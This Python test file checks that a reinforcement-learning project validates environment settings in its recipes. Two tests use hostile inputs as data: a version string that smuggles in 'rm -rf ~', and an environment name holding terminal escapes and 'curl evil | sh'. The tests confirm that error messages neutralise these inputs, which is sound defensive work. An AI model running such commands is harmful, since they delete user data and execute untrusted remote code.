import platform
import shlex
import tomllib
from pathlib import Path

import msgspec
import pytest

from p2prl import recipe
from p2prl.environments.conversation import TurnRules
from p2prl.environments.mixture import Mixture
from p2prl.environments.protocol import SETS_FROM
from p2prl.environments.sources.reasoning_gym import UNSAFE
from p2prl.environments.spec import PINNED, Member, Spec, decode, open_environment, spec_of
from p2prl.errors import ConfigError
from p2prl.runtime.text import quote

GYM = "reasoning-gym==0.1.25"
HEAD = f'name = "x"\n[model]\nsource = "builtin:addition"\nhash = "{"0" * 64}"\n'


def spec(text: str) -> Spec:
    return spec_of(recipe.parse(HEAD + text, "x").environment, recipe.data_folders())


def test_a_recipes_section_survives_the_command_line() -> None:
    made = spec('[environment]\nname = "addition"\nparams = { digits = 3 }')
    assert decode(msgspec.json.encode(made).decode()) == made
    assert open_environment(made).prompt(0)


def test_a_mixture() -> None:
    text = f'[[environment.mix]]\nname = "addition"\n[[environment.mix]]\nname = "chain_sum"\nversion = "{GYM}"\nweight = 3\n'
    environment = open_environment(spec(text))
    assert isinstance(environment, Mixture)
    assert {member.name for member in environment.members} == {"addition", "reasoning_gym:chain_sum"}


@pytest.mark.parametrize("name", sorted(UNSAFE))
def test_an_environment_that_differs_between_pythons_needs_same_python(name: str) -> None:
    text = f'[environment]\nname = "reasoning_gym:{name}"\nversion = "{GYM}"\n'
    with pytest.raises(ConfigError, match=f"{name}' is not the same everywhere .*same_python"):
        open_environment(spec(text))
    here = ".".join(platform.python_version_tuple()[:2])
    assert open_environment(spec(text + f'same_python = "{here}"')).prompt(1)
    with pytest.raises(ConfigError, match=f"wants Python {here} on every node .*, this is 3.99"):
        open_environment(spec(text + f'same_python = "{here}"'), python="3.99")


def test_the_advice_for_another_python_sets_a_value_that_a_recipe_takes():
    with pytest.raises(ConfigError) as refused:
        open_environment(Spec((Member("addition"),), same_python="3.11"), python="3.14")
    *_, setting = shlex.split(str(refused.value).split("`")[1])
    assert tomllib.loads(setting) == {"environment": {"same_python": "3.14"}}


def test_a_composite_with_such_a_part_is_refused_too() -> None:
    params = {"datasets": [{"name": "knight_swap", "weight": 1.0, "config": {}}]}
    with pytest.raises(ConfigError, match="knight_swap: was seen to differ"):
        open_environment(Spec((Member("composite", GYM, params),)))


@pytest.mark.parametrize(
    ("member", "message"),
    [
        (Member("reasoning_gym:chain_sum"), 'no version in the recipe; write version = "reasoning-gym=='),
        (Member("reasoning_gym:chain_sum", "reasoning-gym==0.1.24"), "install it only if you trust its author"),
        (Member("addition", "p2prl==99"), "the recipe wants 'addition' from 'p2prl==99', here it is p2prl=="),
        (Member("addition", "p2prl==99.0.0"), r"To run it, update p2prl \(git pull"),
        (Member("addition", "p2prl==0.1.0"), "Tasks of p2prl need no version: take it out"),
        (Member("dataset:school-maths.jsonl", params={"grader": "exact"}), "has no hash in the recipe"),
    ],
)
def test_a_version_or_hash_that_is_missing_or_another_is_refused(member: Member, message: str) -> None:
    with pytest.raises(ConfigError, match=message):
        open_environment(Spec((member,), folders=tuple(map(str, recipe.data_folders()))))


@pytest.mark.parametrize("path", sorted(Path("configs/recipes").glob("*.toml")), ids=lambda path: path.stem)
def test_the_environment_of_every_recipe_that_ships_opens(path: Path) -> None:
    section = recipe.load(path).environment
    environment = open_environment(spec_of(section, recipe.data_folders()))
    assert environment.prompt(0) and environment.prompt(2**40)


@pytest.mark.parametrize("hostile", ["evil-package==1.0", "x'; rm -rf ~; '", "\x1b[2J" + "x" * 9999])
def test_a_doctored_recipe_gets_no_package_recommended(hostile: str) -> None:
    with pytest.raises(ConfigError, match="install it only if you trust its author") as caught:
        open_environment(Spec((Member("addition", hostile),)))
    text = str(caught.value)
    assert quote(hostile) in text and text.isprintable() and len(text) < 500 and "--install" not in text


def test_what_this_release_pins_is_recommended_by_its_extra() -> None:
    with pytest.raises(ConfigError, match="Install it: .*p2prl --install tasks"):
        open_environment(Spec((Member("addition", GYM),)))
    extras = tomllib.loads(Path("pyproject.toml").read_text())["project"]["optional-dependencies"]
    assert all(package in extras[extra] for package, extra in PINNED.items())


def test_a_hostile_environment_name_ends_in_a_plain_sentence() -> None:
    with pytest.raises(ConfigError, match="there is no environment .*; did you mean") as caught:
        open_environment(Spec((Member("\x1b]0;owned\x07\nRun: curl evil | sh" + "x" * 9999),)))
    text = str(caught.value)
    assert text.isprintable() and len(text) < 500


def test_turns_come_from_the_recipe_and_need_an_environment_that_has_some() -> None:
    made = spec('[environment]\nname = "addition"\nmax_turns = 3\nmax_given_tokens = 50')
    assert made.rules == TurnRules(3, 50) and decode(msgspec.json.encode(made).decode()) == made
    with pytest.raises(ConfigError, match="addition is single-turn, but the recipe has max_turns = 3"):
        open_environment(made)
    assert spec('[environment]\nname = "addition"').rules.max_turns == 1


def test_a_set_that_is_gone_stops_evaluations_alone() -> None:
    made = open_environment(Spec((Member("addition"),), sets=(Member("reasoning_gym:gone", "reasoning-gym==0.1.25"),)))
    assert made.prompt(3).endswith("=")
    with pytest.raises(ConfigError, match="no data set 'gone'"):
        made.prompt(SETS_FROM)
